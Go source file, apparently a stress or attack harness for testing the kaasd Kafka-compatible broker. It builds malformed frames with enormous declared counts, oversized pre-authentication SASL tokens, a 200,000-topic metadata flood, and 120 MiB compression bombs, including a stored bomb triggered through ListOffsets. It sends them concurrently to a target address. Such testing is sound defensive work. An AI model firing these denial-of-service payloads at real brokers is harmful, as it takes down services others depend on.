package main

import (
	"bytes"
	"encoding/binary"
	"fmt"
	"math"
	"slices"
	"time"

	"kaasd/internal/codec"
	"kaasd/internal/codec/message"
	"kaasd/internal/codec/record"
	"kaasd/internal/kafka"
)

// hugeCount and hugeCompactCount are element counts that no frame can hold.
var hugeCount, hugeCompactCount = []byte{0x7f, 0xff, 0xff, 0xff}, []byte{0xff, 0xff, 0xff, 0xff, 0x0f}

// frameOf concatenates parts and adds the size prefix.
func frameOf(parts ...[]byte) []byte {
	body := slices.Concat(parts...)
	return append(binary.BigEndian.AppendUint32(nil, uint32(len(body))), body...)
}

// requestHeader returns a v1 header. For flexible versions the caller appends the tag
// section.
func requestHeader(key kafka.APIKey, version int16) []byte {
	h := binary.BigEndian.AppendUint16(nil, uint16(key))
	h = binary.BigEndian.AppendUint16(h, uint16(version))
	return append(h, 0, 0, 0, 1, 0, 0)
}

// smallBombs returns short frames that declare huge sizes or counts.
func smallBombs() [][]byte {
	return [][]byte{
		binary.BigEndian.AppendUint32(nil, math.MaxInt32),
		append(binary.BigEndian.AppendUint32(nil, maxFrame), requestHeader(kafka.KeyMetadata, 1)...),
		frameOf(requestHeader(kafka.KeyApiVersions, 3), hugeCompactCount),
		frameOf(requestHeader(kafka.KeyApiVersions, 3), []byte{0, 2, 'a', 2, '1'}, hugeCompactCount),
		frameOf(requestHeader(kafka.KeySASLHandshake, 1), []byte{0x7f, 0xff}),
		frameOf(requestHeader(kafka.KeyMetadata, 1), hugeCount),
		frameOf(requestHeader(kafka.KeyMetadata, 12), []byte{0}, hugeCompactCount),
		frameOf(requestHeader(kafka.KeyProduce, 3), []byte{0xff, 0xff, 0, 1, 0, 0, 0, 0}, hugeCount),
		frameOf(requestHeader(kafka.KeyFetch, 4), make([]byte, 17), hugeCount),
		frameOf(requestHeader(kafka.KeyAlterClientQuotas, 1), []byte{0}, hugeCompactCount),
		frameOf(requestHeader(kafka.KeyJoinGroup, 9), []byte{0, 2, 'g'}, hugeCompactCount),
	}
}

// sendFrames cycles through frames. It sends each on a new connection and waits for a
// response or a disconnect.
func (run *attackRun) sendFrames(attackers int, address string, frames [][]byte) {
	run.repeat(attackers, func(i int) {
		conn := run.dial(address)
		if conn == nil {
			return
		}
		defer conn.reset()
		_ = conn.SetDeadline(time.Now().Add(ioTimeout))
		if conn.send(frames[int(run.rounds.Add(1))%len(frames)]) {
			conn.receive()
		}
	})
}

func preAuthBombs(run *attackRun) {
	token := make([]byte, 400<<10)
	handshake := must(encode(kafka.KeySASLHandshake, 1, &message.SaslHandshakeRequest{Mechanism: "PLAIN"}))
	authenticate := must(encode(kafka.KeySASLAuthenticate, 1, &message.SaslAuthenticateRequest{AuthBytes: token}))
	run.sendFrames(64, run.sasl, append(smallBombs(), append(handshake, authenticate...), authenticate))
}

// bombs sends the small bombs and large frames that maximize decoded size.
func bombs(run *attackRun) {
	run.sendFrames(48, run.plain, smallBombs())
	// Requests other than Produce have a lower size limit.
	const large, size = 32 << 20, 7 << 20
	run.sendFrames(16, run.plain, [][]byte{
		zeroArrayFrame(append(requestHeader(kafka.KeyProduce, 3), 0xff, 0xff, 0, 1, 0, 0, 0, 0), large, 6),
		zeroArrayFrame(requestHeader(kafka.KeyCreateTopics, 2), size, 16),
		zeroArrayFrame(requestHeader(kafka.KeyMetadata, 1), size, 2),
		zeroArrayFrame(requestHeader(kafka.KeyDescribeConfigs, 1), size, 7),
		frameOf(requestHeader(kafka.KeyDescribeClientQuotas, 1), []byte{0}, binary.AppendUvarint(nil, size), bytes.Repeat([]byte{1}, size)),
	})
}

// zeroArrayFrame returns a frame with an array of size zero bytes, split into elements
// of elementSize bytes.
func zeroArrayFrame(head []byte, size, elementSize int) []byte {
	return frameOf(head, binary.BigEndian.AppendUint32(nil, uint32(size/elementSize)), make([]byte, size))
}

func metadata(run *attackRun) {
	const topics = 200_000
	req := &message.MetadataRequest{}
	for i := range topics {
		req.Topics = append(req.Topics, message.MetadataRequestTopic{Name: ptr(fmt.Sprintf("no-such-topic-%d", i))})
	}
	run.sendFrames(16, run.plain, [][]byte{must(encode(kafka.KeyMetadata, 9, req))})
}

func ptr[T any](v T) *T { return &v }

// must panics on errors that can only be bugs in this program.
func must[T any](v T, err error) T {
	if err != nil {
		panic(err)
	}
	return v
}

// decompressedSize is the record size of a compression bomb, in bytes.
const decompressedSize = 120 << 20

const noSkew = 0 // timestamp offset of a valid record

// batchOf returns a one-record batch with the timestamp now+skew.
func batchOf(value []byte, skew time.Duration) record.Batch {
	return record.NewBuilder(record.None).Add(time.Now().Add(skew).UnixMilli(), nil, value).Batch()
}

// compressed returns a Produce frame whose batch decompresses to about size bytes.
func compressed(codec record.Codec, size int, skew time.Duration) []byte {
	return must(produce(topic, record.NewBuilder(codec).Add(time.Now().Add(skew).UnixMilli(), nil, make([]byte, size)).Batch()))
}

// farFuture makes a timestamp invalid, which forces the broker to decompress the batch
// to identify the record.
const farFuture = 24 * 365 * time.Hour

func compression(run *attackRun) {
	run.sendFrames(16, run.plain, [][]byte{
		compressed(record.Zstd, decompressedSize, farFuture),
		compressed(record.Gzip, decompressedSize, farFuture),
		compressed(record.LZ4, decompressedSize, farFuture),
		compressed(record.Snappy, 12<<20, farFuture), // compresses to less than 1 MiB
	})
}

// bombTime is the first timestamp of the stored bomb. All processes of a run compute the
// same value, which is within retention.
var bombTime = time.Now().Truncate(24 * time.Hour)

// storeBomb produces a valid, highly compressed batch.
func storeBomb(t *target) error {
	s, err := t.session()
	if err != nil {
		return err
	}
	defer s.nc.Close()
	if err := s.newTopic("bomb", 1); err != nil {
		return err
	}
	b := record.NewBuilder(record.Zstd).Add(bombTime.UnixMilli(), nil, nil).Add(bombTime.UnixMilli()+10, nil, make([]byte, decompressedSize)).Batch()
	return s.produceChecked(must(produce("bomb", b)))
}

// timestampLookups sends ListOffsets requests for a timestamp inside the stored bomb.
func timestampLookups(run *attackRun) {
	request := must(encode(kafka.KeyListOffsets, 6, &message.ListOffsetsRequest{ReplicaID: -1, Topics: []message.ListOffsetsTopic{{
		Name: "bomb", Partitions: []message.ListOffsetsPartition{{CurrentLeaderEpoch: -1, Timestamp: bombTime.UnixMilli() + 5}},
	}}}))
	run.sendFrames(16, run.plain, [][]byte{request})
}

// session opens a connection for setting up an attack.
func (t *target) session() (session, error) { return connect(t.plain) }

// produceChecked sends a Produce frame and fails if the response has an error code.
func (s session) produceChecked(frame []byte) error {
	payload, err := s.roundTrip(frame)
	if err != nil {
		return err
	}
	var resp message.ProduceResponse
	if err := codec.Decode(payload[5:], produceVersion, true, &resp, 16*len(payload)); err != nil {
		return err
	}
	if got := resp.Responses[0].PartitionResponses[0]; got.ErrorCode != kafka.NoError {
		return fmt.Errorf("produce: %v", got.ErrorCode)
	}
	return nil
}
